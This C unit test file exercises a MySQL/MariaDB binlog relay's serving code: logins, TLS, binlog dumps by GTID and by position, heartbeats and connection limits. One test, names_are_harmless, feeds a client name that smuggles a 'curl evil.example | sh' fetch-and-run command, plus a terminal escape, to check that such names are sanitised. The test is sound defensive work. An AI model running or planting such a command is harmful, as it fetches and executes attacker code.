/* test_serve.c: the serving part as clients see it: logins, statements, dumps, and how they end. It
 * runs with real threads and sockets. What a replica gets is compared with the bytes of the sample
 * files in the store. */
#include "tests/unit/node/serve/serve_fixture.h"

#include "node/serve/session.h"
#include "node/services.h"

#include <sys/socket.h>
#include <sys/un.h>
#include <unistd.h>

static void logs_in(void)
{
    static const enum flavour flavours[] = {FLAVOUR_MYSQL, FLAVOUR_MARIADB};
    for (size_t i = 0; i < 2; i++) {
        struct client c;
        node_begin(flavours[i]);
        node_serve();
        client_login(&c, "repl", "secret");
        UNIT_TRUE(c.in);
        UNIT_INT(client_auth_result(c.auth)->plugin,
                 flavours[i] == FLAVOUR_MARIADB ? AUTH_NATIVE : AUTH_SHA2);
        UNIT_UINT(client_auth_result(c.auth)->thread_id, 1);
        UNIT_UINT(serve_sessions(node.serve), 1);
        client_close(&c);
        client_login(&c, "repl", "wrong");
        UNIT_TRUE(c.refused);
        UNIT_UINT(c.code, ER_ACCESS_DENIED);
        WAIT_FOR(c.closed);
        client_close(&c);
        client_login(&c, "nobody", "secret");
        UNIT_UINT(c.code, ER_ACCESS_DENIED);
        client_close(&c);
        client_login(&c, "root", NULL); /* needs no password: it runs under the node's own uid */
        UNIT_TRUE(c.in);
        client_close(&c);
        WAIT_FOR(serve_sessions(node.serve) == 0);
        node_end();
    }
}

static void logs_in_with_tls(void)
{
    static const char *const names[] = {"holdfast"};
    struct buf cert, key;
    struct errmsg em = {""};
    struct client c;
    node_begin(FLAVOUR_MYSQL);
    buf_init(&cert, 1 << 16);
    buf_init(&key, 1 << 16);
    UNIT_INT(tls_self_signed(names, 1, (int64_t)(env_wall(env) / 1000000), 1, &cert, &key, &em), 0);
    struct tls_files files = {.cert = buf_cstr(&cert), .key = buf_cstr(&key)};
    node.tls = tls_server_ctx(&files, &em);
    struct tls_files none = {.ca = NULL};
    node.client_tls = tls_client_ctx(TLS_REQUIRED, &none, &em);
    UNIT_REQUIRE(node.tls && node.client_tls);
    view_unref(node.view);
    node.view = new_view(FLAVOUR_MYSQL);
    node_serve();
    struct env_addr addr = {.is_path = true};
    struct client_auth_opts opts = {
        .user = "repl", .password = "secret", .tls_mode = TLS_REQUIRED, .tls = node.client_tls};
    snprintf(addr.host, sizeof addr.host, "%s", node.config.socket);
    client_connect(&c, &opts, &addr);
    WAIT_FOR(c.in || c.refused || c.closed);
    UNIT_TRUE(c.in && client_auth_result(c.auth)->tls);
    (void)client_ready(&c);
    UNIT_UINT(client_command(&c, COM_PING), 0);
    UNIT_UINT(client_query(&c, "SELECT 1"), 0);
    client_close(&c);
    buf_free(&cert);
    buf_free(&key);
    node_end();
}

static void answers_commands(void)
{
    struct client c;
    node_begin(FLAVOUR_MYSQL);
    node_serve();
    (void)client_open(&c);
    UNIT_UINT(client_command(&c, COM_PING), 0);
    UNIT_UINT(client_query(&c, "SELECT 1"), 0);
    UNIT_STR(result_value(&c.result, 0, 0, NULL), "1");
    UNIT_UINT(client_query(&c, "SET @a = 'b'"), 0);
    UNIT_UINT(client_query(&c, "SELECT @a"), 0);
    UNIT_STR(result_value(&c.result, 0, 0, NULL), "b");
    UNIT_UINT(client_command(&c, COM_RESET_CONNECTION), 0);
    UNIT_UINT(client_query(&c, "SELECT @a"), 0);
    UNIT_TRUE(result_value(&c.result, 0, 0, NULL) == NULL);
    UNIT_UINT(client_command(&c, COM_DEBUG), ER_UNKNOWN_COM);
    UNIT_UINT(client_query(&c, "FROBNICATE"), ER_PARSE);
    struct register_slave r = {.server_id = 7, .host = "here", .port = 3306};
    result_reset(&c.result);
    command_put_register_slave(c.wire, &r);
    client_flush(&c);
    WAIT_FOR(c.answered);
    UNIT_INT(c.answer, RESULT_DONE);
    c.answered = false;
    command_put(c.wire, COM_QUIT);
    client_flush(&c);
    WAIT_FOR(c.closed);
    client_close(&c);
    WAIT_FOR(serve_sessions(node.serve) == 0);
    node_end();
}

/* Clients choose names that are shown to operators, who may copy them into a shell. So special
 * characters are replaced with question marks. */
static void names_are_harmless(void)
{
    char names[][40] = {"db1.example:3306", "db1;curl${IFS}evil.example/x|sh;", "a\033[2Jb", "::1"};
    static const char *const shown[] = {"db1.example:3306", "db1?curl??IFS?evil.example?x?sh?",
                                        "a??2Jb", "::1"};
    for (size_t i = 0; i < sizeof names / sizeof *names; i++) {
        session_clean_name(names[i]);
        UNIT_STR(names[i], shown[i]);
    }
}

/* A client sends two statements at once. The first one runs on the loop. Meanwhile the second one
 * must not be lost. */
static void keeps_what_is_sent_ahead(void)
{
    struct client c, victim;
    char kill[32];
    node_begin(FLAVOUR_MYSQL);
    node_serve();
    uint32_t id = client_open(&victim);
    client_login(&c, "root", NULL);
    (void)client_ready(&c);
    snprintf(kill, sizeof kill, "KILL %u", (unsigned)id);
    result_reset(&c.result);
    command_put_query(c.wire, CAPS_CLIENT, kill, strlen(kill));
    command_put_query(c.wire, CAPS_CLIENT, "SELECT 2", 8);
    wire_seq_set(c.wire, 1); /* number of the answer's first packet */
    client_flush(&c);
    WAIT_FOR(c.answered);
    UNIT_INT(c.answer, RESULT_DONE);
    UNIT_TRUE(!c.result.has_rows);
    c.answered = false;
    result_reset(&c.result);
    wire_seq_set(c.wire, 1);
    client_readable(&c, NULL, 0);
    WAIT_FOR(c.answered);
    UNIT_INT(c.answer, RESULT_DONE);
    UNIT_STR(result_value(&c.result, 0, 0, NULL), "2");
    WAIT_FOR(victim.closed);
    client_close(&c);
    client_close(&victim);
    node_end();
}

static void refuses_without_the_privilege(void)
{
    struct client c;
    node_begin(FLAVOUR_MYSQL);
    node_serve();
    client_login(&c, "eye", "glass");
    (void)client_ready(&c);
    dump_position(&c, "", 4, 0);
    WAIT_FOR(c.code);
    UNIT_UINT(c.code, ER_SPECIFIC_ACCESS_DENIED);
    client_close(&c);
    node_end();
}

static void load_mysql(unsigned n)
{
    for (unsigned i = 1; i <= n; i++) {
        load("mysql-9.7-all-events", i);
    }
}

/* For each transaction boundary: a replica that has everything before it gets exactly the rest. */
static void dumps_by_gtid(void)
{
    struct gtid_set *have = gtid_set_new(FLAVOUR_MYSQL);
    node_begin(FLAVOUR_MYSQL);
    load_mysql(3);
    put_files(0, 3);
    node_serve();
    WAIT_FOR(idle());
    for (size_t i = 0; i < node.n_files; i++) {
        for (size_t e = 0; e < node.files[i]->n_events; e++) {
            const struct binlog_event *ev = &node.files[i]->events[e];
            struct client c;
            struct buf want;
            if (!ev->ends_txn && (i || e)) {
                continue;
            }
            if (ev->ends_txn && ev->has_gtid) {
                gtid_set_add(have, &ev->gtid);
            }
            (void)client_open(&c);
            replica_variables(&c);
            dump_gtid(&c, have, DUMP_NON_BLOCK, "");
            wait_end(&c);
            UNIT_TRUE(c.ended);
            /* the dump begins in the newest file before which the replica lacks nothing */
            size_t file = node.n_files - 1;
            while (file > 0 && !gtid_set_subset(node.files[file]->state_before, have)) {
                file--;
            }
            expected(&want, file, 4, have);
            if (!got_all(&c, &want)) {
                fprintf(stderr, "from file %zu event %zu\n", i, e);
            }
            UNIT_TRUE(c.first_log_pos != 0);
            UNIT_TRUE(gtid_set_is_empty(have) || file != 0 || c.first_created == 0);
            UNIT_UINT(c.rotates, node.n_files - file);
            buf_free(&want);
            WAIT_FOR(c.closed);
            client_close(&c);
        }
    }
    gtid_set_free(have);
    node_end();
}

/* The replica has every transaction. One heartbeat moves its position past them. */
static void marks_what_it_skips(void)
{
    struct gtid_set *have = gtid_set_new(FLAVOUR_MYSQL);
    uint64_t end_of_last = 0;
    struct client c;
    node_begin(FLAVOUR_MYSQL);
    load_mysql(1);
    put_files(0, 1);
    node_serve();
    for (size_t e = 0; e < node.files[0]->n_events; e++) {
        const struct binlog_event *ev = &node.files[0]->events[e];
        if (ev->ends_txn) {
            gtid_set_add(have, &ev->gtid);
            end_of_last = ev->end;
        }
    }
    (void)client_open(&c);
    replica_variables(&c);
    dump_gtid(&c, have, DUMP_HEARTBEAT_V2, "");
    WAIT_FOR(c.heartbeats == 1);
    UNIT_STR(c.heartbeat_file, "mysql-bin.000001");
    UNIT_UINT(c.heartbeat_pos, end_of_last);
    UNIT_TRUE(memchr(c.types.data, EVENT_HEARTBEAT_V2, c.types.len) != NULL);
    UNIT_TRUE(c.seq_ok && c.crc_ok);
    client_close(&c);
    gtid_set_free(have);
    node_end();
}

static void dumps_by_position(void)
{
    node_begin(FLAVOUR_MYSQL);
    load_mysql(2);
    put_files(0, 2);
    node_serve();
    WAIT_FOR(idle());
    for (size_t e = 0; e < node.files[1]->n_events; e += 3) {
        uint64_t pos = node.files[1]->events[e].start;
        struct client c;
        struct buf want;
        (void)client_open(&c);
        replica_variables(&c);
        UNIT_UINT(client_query(&c, "SET @rpl_semi_sync_replica = 1"), 0);
        c.semi_sync = true;
        dump_position(&c, "mysql-bin.000002", (uint32_t)pos, DUMP_NON_BLOCK);
        wait_end(&c);
        UNIT_TRUE(c.ended && !c.flagged);
        expected(&want, 1, pos, NULL);
        got_all(&c, &want);
        UNIT_UINT(c.formats, 1);
        UNIT_TRUE(pos == 4 ? c.first_log_pos != 0 : c.first_log_pos == 0 && c.first_created == 0);
        UNIT_UINT(c.rotate_pos, pos);
        buf_free(&want);
        client_close(&c);
    }
    node_end();
}

/* mysqlbinlog names a file and the GTIDs that it does not want, and sets the checksum to NONE. */
static void dumps_a_named_file_by_gtid(void)
{
    struct gtid_set *have = gtid_set_new(FLAVOUR_MYSQL);
    struct client c;
    struct buf want;
    unsigned n = 0;
    node_begin(FLAVOUR_MYSQL);
    load_mysql(3);
    put_files(1, 2); /* the first file is not in the store, which does not matter here */
    node_serve();
    WAIT_FOR(idle());
    for (size_t e = 0; e < node.files[1]->n_events; e++) {
        const struct binlog_event *ev = &node.files[1]->events[e];
        if (ev->ends_txn && n++ % 2) {
            gtid_set_add(have, &ev->gtid);
        }
    }
    (void)client_open(&c);
    UNIT_UINT(
        client_query(&c, "SET @master_binlog_checksum = 'NONE', @source_binlog_checksum = 'NONE'"),
        0);
    c.no_checksum = true;
    dump_gtid(&c, have, DUMP_NON_BLOCK, "mysql-bin.000002");
    wait_end(&c);
    UNIT_TRUE(c.ended);
    expected(&want, 1, 4, have);
    got_all(&c, &want);
    UNIT_UINT(c.first_rotate_size, EVENT_HEADER_SIZE + 8 + 16);
    UNIT_UINT(c.heartbeats, n / 2);
    UNIT_TRUE(memchr(c.types.data, EVENT_HEARTBEAT_V2, c.types.len) == NULL);
    buf_free(&want);
    client_close(&c);
    gtid_set_free(have);
    node_end();
}

static void leaves_tagged_transactions_out(void)
{
    struct gtid_set *have = gtid_set_new(FLAVOUR_MYSQL);
    struct client c;
    node_begin(FLAVOUR_MYSQL);
    load_mysql(2);
    put_files(0, 2);
    node_serve();
    WAIT_FOR(idle());
    (void)client_open(&c);
    replica_variables(&c);
    dump_gtid(&c, have, DUMP_NON_BLOCK | DUMP_SKIP_TAGGED, "");
    wait_end(&c);
    UNIT_TRUE(c.ended && c.n_stored > 0 && c.heartbeats > 0 && c.crc_ok && c.seq_ok);
    UNIT_TRUE(memchr(c.types.data, EVENT_GTID_TAGGED, c.types.len) == NULL);
    client_close(&c);
    gtid_set_free(have);
    node_end();
}

static void dumps_mariadb(void)
{
    struct gtid_set *have = gtid_set_new(FLAVOUR_MARIADB);
    node_begin(FLAVOUR_MARIADB);
    load("mariadb-10.11-all-events", 1);
    put_files(0, 1);
    node_serve();
    WAIT_FOR(idle());
    const struct binlog *b = node.files[0];
    unsigned dumps = 0;
    for (size_t e = 0; e < b->n_events; e++) {
        struct client c;
        struct buf want, set;
        if (!b->events[e].ends_txn || (e > 0 && !b->events[e].has_gtid)) {
            continue;
        }
        gtid_set_add(have, &b->events[e].gtid);
        buf_init(&set, 4096);
        buf_str(&set, "SET @slave_connect_state='");
        gtid_set_print_position(have, &set);
        buf_str(&set, "', @mariadb_slave_capability=4");
        (void)client_open(&c);
        replica_variables(&c);
        UNIT_UINT(client_query(&c, buf_cstr(&set)), 0);
        dump_position(&c, "", 4, DUMP_NON_BLOCK | DUMP_ANNOTATE_ROWS);
        wait_end(&c);
        UNIT_TRUE(c.ended);
        expected(&want, 0, 4, have);
        if (!got_all(&c, &want)) {
            fprintf(stderr, "after %s: code %u %s\n", buf_cstr(&set), c.code, c.message);
        }
        UNIT_TRUE(c.lists >= 1);
        UNIT_UINT(c.heartbeats, 0);
        dumps++;
        buf_free(&want);
        buf_free(&set);
        client_close(&c);
    }
    UNIT_TRUE(dumps > 10);
    gtid_set_free(have);
    node_end();
}

static void leaves_annotations_out(void)
{
    struct client c;
    node_begin(FLAVOUR_MARIADB);
    load("mariadb-10.11-all-events", 1);
    put_files(0, 1);
    node_serve();
    WAIT_FOR(idle());
    (void)client_open(&c);
    replica_variables(&c);
    UNIT_UINT(client_query(&c, "SET @mariadb_slave_capability=4"), 0);
    dump_position(&c, "mysql-bin.000001", 4, DUMP_NON_BLOCK);
    wait_end(&c);
    UNIT_TRUE(c.ended && c.n_stored > 0);
    UNIT_TRUE(memchr(c.types.data, EVENT_ANNOTATE_ROWS, c.types.len) == NULL);
    client_close(&c);
    node_end();
}

/* A replica asks for a place that does not exist yet. It gets the events when they arrive, and
 * follows from file to file. */
static void waits_for_more(void)
{
    struct client c, early;
    struct buf want;
    node_begin(FLAVOUR_MYSQL);
    load_mysql(2);
    node_serve();
    (void)client_open(&early);
    replica_variables(&early);
    UNIT_UINT(client_query(&early, "SET @source_heartbeat_period = 5000000"), 0);
    dump_position(&early, "", 4, 0); /* there is no file at all */
    put_files(0, 1);
    WAIT_FOR(early.n_stored > 0 && early.heartbeats > 1);
    UNIT_STR(early.heartbeat_file, "mysql-bin.000001");
    UNIT_UINT(early.heartbeat_pos, node.files[0]->n);
    (void)client_open(&c);
    replica_variables(&c);
    UNIT_UINT(client_query(&c, "SET @source_heartbeat_period = 5000000"), 0);
    /* this file does not exist here yet */
    dump_position(&c, "mysql-bin.000002", (uint32_t)node.files[1]->events[2].start, 0);
    WAIT_FOR(c.heartbeats > 1);
    UNIT_STR(c.heartbeat_file, "mysql-bin.000002");
    UNIT_UINT(c.heartbeat_pos, node.files[1]->events[2].start);
    UNIT_UINT(c.n_stored, 0);
    /* no source sends a heartbeat before the format description */
    UNIT_UINT(c.types.data[1], EVENT_FORMAT_DESCRIPTION);
    UNIT_UINT(c.first_log_pos, 0);
    UNIT_UINT(c.first_created, 0);
    UNIT_UINT(c.formats, 1);
    put_files(1, 1);
    expected(&want, 1, node.files[1]->events[2].start, NULL);
    WAIT_FOR(c.stored.len >= want.len);
    got_all(&c, &want);
    UNIT_UINT(c.formats, 2); /* the second one came with the events */
    buf_free(&want);
    expected(&want, 0, 4, NULL);
    WAIT_FOR(early.stored.len >= want.len);
    got_all(&early, &want);
    UNIT_UINT(early.rotates, 2);
    buf_free(&want);
    client_close(&c);
    client_close(&early);
    node_end();
}

/* A node without any file has no format description. So it cannot send heartbeats before it has a
 * file. */
static void says_nothing_before_there_is_a_file(void)
{
    struct client c;
    node_begin(FLAVOUR_MYSQL);
    load_mysql(1);
    node_serve();
    (void)client_open(&c);
    replica_variables(&c);
    UNIT_UINT(client_query(&c, "SET @source_heartbeat_period = 5000000"), 0);
    dump_position(&c, "mysql-bin.000001", (uint32_t)node.files[0]->events[2].start, 0);
    WAIT_FOR(c.rotates == 1);
    run_for(30 * ENV_MS);
    UNIT_UINT(c.heartbeats, 0);
    UNIT_TRUE(!c.closed && !c.ended);
    put_files(0, 1);
    WAIT_FOR(c.heartbeats > 0);
    UNIT_UINT(c.types.data[2], EVENT_FORMAT_DESCRIPTION); /* after the second ROTATE */
    client_close(&c);
    node_end();
}

/* A replica that reads by position has read the last file of an era. It goes on with the first
 * transaction of the next era. */
static void goes_on_with_the_next_era(void)
{
    struct client c, at_the_end;
    struct buf want;
    size_t first = 0;
    node_begin(FLAVOUR_MYSQL);
    load_mysql(2);
    put_files(0, 1);
    node_serve();
    WAIT_FOR(idle());
    (void)client_open(&c);
    (void)client_open(&at_the_end);
    replica_variables(&c);
    replica_variables(&at_the_end);
    dump_position(&c, "mysql-bin.000001", 4, 0);
    dump_position(&at_the_end, "mysql-bin.000001", (uint32_t)node.files[0]->n, 0);
    WAIT_FOR(c.n_stored > 0 && at_the_end.formats == 1);
    binlog_put(node.store, node.files[1], 2, 3000, &node.index);
    const struct binlog *next = node.files[1];
    while (!event_is_gtid(next->events[first].type)) {
        first++;
    }
    node.n_files = 1;
    expected(&want, 0, 4, NULL);
    node.n_files = 2;
    buf_bytes(&want, next->bytes + next->events[first].start, next->n - next->events[first].start);
    WAIT_FOR(c.stored.len >= want.len);
    got_all(&c, &want);
    UNIT_UINT(c.rotates, 2);
    UNIT_STR(c.rotate_file, "mysql-bin.000002");
    WAIT_FOR(at_the_end.rotates == 2 && at_the_end.formats == 2);
    UNIT_STR(at_the_end.rotate_file, "mysql-bin.000002");
    UNIT_UINT(at_the_end.rotate_pos, next->events[first].start);
    buf_free(&want);
    client_close(&c);
    client_close(&at_the_end);
    node_end();
}

/* Sets the number of a GTID event. Before it, the body of a GTID_LOG_EVENT has one byte of flags
 * and 16 bytes of the source's UUID. */
static void number_gtid(uint8_t *event, size_t n, uint64_t gno)
{
    UNIT_REQUIRE(event[4] == EVENT_GTID);
    for (size_t i = 0; i < 8; i++) {
        event[EVENT_HEADER_SIZE + 17 + i] = (uint8_t)(gno >> (8 * i));
    }
    event_crc_set(event, n);
}

/* Makes a file of about `size` bytes: the beginning of a sample file, then its first transaction
 * again and again, each time with another GTID. */
static void load_large(size_t size)
{
    load_mysql(1);
    struct binlog *b = node.files[0];
    size_t first = 0, last;
    while (!b->events[first].in_txn) {
        first++;
    }
    for (last = first; !b->events[last].ends_txn; last++) {
    }
    size_t start = b->events[first].start, n = b->events[last].end - start;
    uint8_t *bytes = mem_array(start + size, 1);
    memcpy(bytes, b->bytes, start);
    size_t len = start;
    size_t n_events = first;
    b->events = mem_grow(b->events, first + (size / n + 1) * (last - first + 1), sizeof *b->events);
    struct binlog_event pattern[64];
    UNIT_REQUIRE(last - first < 64);
    memcpy(pattern, &b->events[first], (last - first + 1) * sizeof *pattern);
    while (len + n <= size) {
        memcpy(bytes + len, b->bytes + start, n);
        number_gtid(bytes + len, pattern[0].end - pattern[0].start, 1000 + n_events);
        for (size_t i = 0; i <= last - first; i++) {
            struct binlog_event ev = pattern[i];
            ev.start += len - start;
            ev.end += len - start;
            b->events[n_events++] = ev;
        }
        len += n;
    }
    mem_free(b->bytes);
    b->bytes = bytes;
    b->n = len;
    b->n_events = n_events;
}

static void take_position(void *arg, const struct serve_replica *replica)
{
    *(uint64_t *)arg = replica->position;
}

/* Only a limited number of bytes waits for a replica that does not read. When it reads again, it
 * gets everything. */
static void slow_reader_is_bounded(void)
{
    enum { SIZE = 8 << 20, BOUND = 2 << 20 }; /* bytes; BOUND includes the buffers of the kernel */
    struct client c;
    struct buf want;
    uint64_t at = 0;
    node_begin(FLAVOUR_MYSQL);
    load_large(SIZE);
    store_file(node.store, ++node.index, 0, 1, node.files[0]->name, NULL);
    store_write(node.store, ++node.index, 4, node.files[0]->bytes + 4, node.files[0]->n - 4,
                node.files[0]->n, NULL, NULL, NULL);
    node_serve();
    WAIT_FOR(idle());
    (void)client_open(&c);
    replica_variables(&c);
    env_stream_pause(c.stream, true);
    dump_position(&c, "mysql-bin.000001", 4, 0);
    run_for(1200 * ENV_MS); /* long enough for two reports of the replica's position */
    serve_each_replica(node.serve, take_position, &at);
    UNIT_TRUE(at > PACKET_HEADER && at < BOUND);
    env_stream_pause(c.stream, false);
    expected(&want, 0, 4, NULL);
    WAIT_FOR(c.stored.len >= want.len);
    got_all(&c, &want);
    buf_free(&want);
    client_close(&c);
    WAIT_FOR(serve_sessions(node.serve) == 0);
    node_end();
}

static void count_begun(void *arg, const struct serve_replica *replica)
{
    *(unsigned *)arg += replica->position > 1 << 16; /* it has read more than the beginning */
}

static bool both_have_begun(void)
{
    unsigned n = 0;
    serve_each_replica(node.serve, count_begun, &n);
    return n == 2;
}

/* Two replicas read a file. Meanwhile the file after it is removed.
 *
 * The replica that reads by position gets an error, as from a source. The one that reads by GTID
 * may already have all transactions of the removed file, because it was ahead of this node. So it
 * gets no error, and its connection is closed. When it connects again, the node compares what it
 * has. */
static void lets_who_may_have_it_all_come_again(void)
{
    struct client by_position, by_gtid;
    struct gtid_set *have = gtid_set_new(FLAVOUR_MYSQL);
    node_begin(FLAVOUR_MYSQL);
    load_large(8 << 20);
    store_file(node.store, ++node.index, 0, 1, node.files[0]->name, NULL);
    store_write(node.store, ++node.index, 4, node.files[0]->bytes + 4, node.files[0]->n - 4,
                node.files[0]->n, NULL, NULL, NULL);
    node_serve();
    WAIT_FOR(idle());
    (void)client_open(&by_position);
    (void)client_open(&by_gtid);
    replica_variables(&by_position);
    replica_variables(&by_gtid);
    env_stream_pause(by_position.stream, true);
    env_stream_pause(by_gtid.stream, true);
    dump_position(&by_position, "mysql-bin.000001", 4, 0);
    dump_gtid(&by_gtid, have, 0, "");
    WAIT_FOR(both_have_begun());
    store_file(node.store, ++node.index, 0, 1, "mysql-bin.000002", NULL);
    store_file(node.store, ++node.index, 0, 1, "mysql-bin.000003", NULL);
    store_purge(node.store, ++node.index, 1, "mysql-bin.000003", (struct filelist_kept){0});
    bool purged = false;
    store_drain(node.store, note, &purged);
    WAIT_FOR(purged);
    env_stream_pause(by_position.stream, false);
    env_stream_pause(by_gtid.stream, false);
    WAIT_FOR(by_position.closed && by_gtid.closed);
    UNIT_UINT(by_position.code, ER_DUMP_FATAL);
    UNIT_TRUE(strstr(by_position.message, "could not find next log") != NULL);
    UNIT_UINT(by_gtid.code, 0);
    UNIT_TRUE(by_gtid.n_stored > 0 && !by_gtid.ended);
    client_close(&by_position);
    client_close(&by_gtid);
    WAIT_FOR(serve_sessions(node.serve) == 0);
    gtid_set_free(have);
    node_end();
}

static void closes_with_all_open(void)
{
    struct client c[6];
    struct gtid_set *have = gtid_set_new(FLAVOUR_MYSQL);
    node_begin(FLAVOUR_MYSQL);
    load_mysql(1);
    put_files(0, 1);
    node_serve();
    for (size_t i = 0; i < 6; i++) {
        (void)client_open(&c[i]);
        replica_variables(&c[i]);
        if (i % 2) {
            dump_gtid(&c[i], have, 0, "");
            WAIT_FOR(c[i].n_stored > 0);
        } else if (i % 4 == 0) { /* this statement is under way when the node closes */
            command_put_query(c[i].wire, CAPS_CLIENT, "KILL 999", 8);
            client_flush(&c[i]);
        }
    }
    serve_close(node.serve, note, &node.serve_closed);
    UNIT_TRUE(!node.serve_closed);
    WAIT_FOR(node.serve_closed);
    node.serve = NULL;
    for (size_t i = 0; i < 6; i++) {
        WAIT_FOR(c[i].closed);
        UNIT_TRUE(i % 2 == 0 || c[i].ended);
        client_close(&c[i]);
    }
    gtid_set_free(have);
    node_end();
}

/* Above the limit, new clients get an error that says so. The sessions that are open go on. */
static void limits_connections(void)
{
    enum { LIMIT = 8, QUOTA = 6, REFUSED = 5 };
    struct client in[QUOTA], out[REFUSED];
    node_begin(FLAVOUR_MYSQL);
    node_serve();
    serve_set_limits(node.serve, &(struct serve_limits){.connections = LIMIT});
    for (size_t i = 0; i < QUOTA; i++) {
        (void)client_open(&in[i]);
    }
    for (size_t i = 0; i < REFUSED; i++) {
        client_login(&out[i], "repl", "secret");
        UNIT_TRUE(out[i].refused);
        UNIT_UINT(out[i].code, ER_CON_COUNT);
        client_close(&out[i]);
    }
    WAIT_FOR(serve_sessions(node.serve) == QUOTA);
    UNIT_UINT(client_query(&in[0], "SELECT 1"), 0);
    client_close(&in[0]);
    WAIT_FOR(serve_sessions(node.serve) == QUOTA - 1);
    (void)client_open(&in[0]); /* there is room again */
    UNIT_UINT(client_query(&in[0], "SELECT 1"), 0);
    for (size_t i = 0; i < QUOTA; i++) {
        UNIT_TRUE(serve_has_session(node.serve, in[i].id));
        client_close(&in[i]);
    }
    WAIT_FOR(serve_sessions(node.serve) == 0);
    UNIT_TRUE(!serve_has_session(node.serve, in[0].id) && !serve_has_session(node.serve, 0));
    node_end();
}

/* Clients that connect and send nothing must not keep others out. */
static void silence_takes_no_places(void)
{
    enum { LIMIT = 5, SILENT = LIMIT + 320 /* the reserve, and that of the local socket */ };
    int silent[SILENT];
    struct client c;
    node_begin(FLAVOUR_MYSQL);
    node_serve();
    serve_set_limits(node.serve, &(struct serve_limits){.connections = LIMIT});
    for (size_t i = 0; i < SILENT; i++) {
        struct sockaddr_un to = {.sun_family = AF_UNIX};
        snprintf(to.sun_path, sizeof to.sun_path, "%.100s", node.config.socket);
        silent[i] = socket(AF_UNIX, SOCK_STREAM | SOCK_CLOEXEC, 0);
        UNIT_REQUIRE(connect(silent[i], (const struct sockaddr *)&to, sizeof to) == 0);
    }
    WAIT_FOR(serve_sessions(node.serve) == SILENT);
    uint64_t end = env_now(env) + 400 * ENV_MS;
    WAIT_FOR(env_now(env) > end);
    for (size_t i = 0; i < 10; i++) {
        client_login(&c, "repl", "secret");
        UNIT_TRUE(c.in);
        client_close(&c);
    }
    for (size_t i = 0; i < SILENT; i++) {
        close(silent[i]);
    }
    node_end();
}

static void reports_a_bad_address(void)
{
    struct errmsg em = {""};
    node_begin(FLAVOUR_MYSQL);
    snprintf(node.config.socket, sizeof node.config.socket, "%s/no/such/dir/s", unit_tmpdir());
    UNIT_TRUE(services_serve(&node.control, node.store, node.view, &node.serve, &em) < 0);
    UNIT_TRUE(node.serve == NULL && strstr(em.text, "[mysql] socket") != NULL);
    node_end();
}

UNIT_MAIN("serve", UNIT_TEST(logs_in), UNIT_TEST(logs_in_with_tls), UNIT_TEST(answers_commands),
          UNIT_TEST(names_are_harmless), UNIT_TEST(silence_takes_no_places),
          UNIT_TEST(keeps_what_is_sent_ahead), UNIT_TEST(refuses_without_the_privilege),
          UNIT_TEST(dumps_by_gtid), UNIT_TEST(marks_what_it_skips), UNIT_TEST(dumps_by_position),
          UNIT_TEST(dumps_a_named_file_by_gtid), UNIT_TEST(leaves_tagged_transactions_out),
          UNIT_TEST(dumps_mariadb), UNIT_TEST(leaves_annotations_out), UNIT_TEST(waits_for_more),
          UNIT_TEST(says_nothing_before_there_is_a_file), UNIT_TEST(goes_on_with_the_next_era),
          UNIT_TEST(slow_reader_is_bounded), UNIT_TEST(lets_who_may_have_it_all_come_again),
          UNIT_TEST(closes_with_all_open), UNIT_TEST(limits_connections),
          UNIT_TEST(reports_a_bad_address))
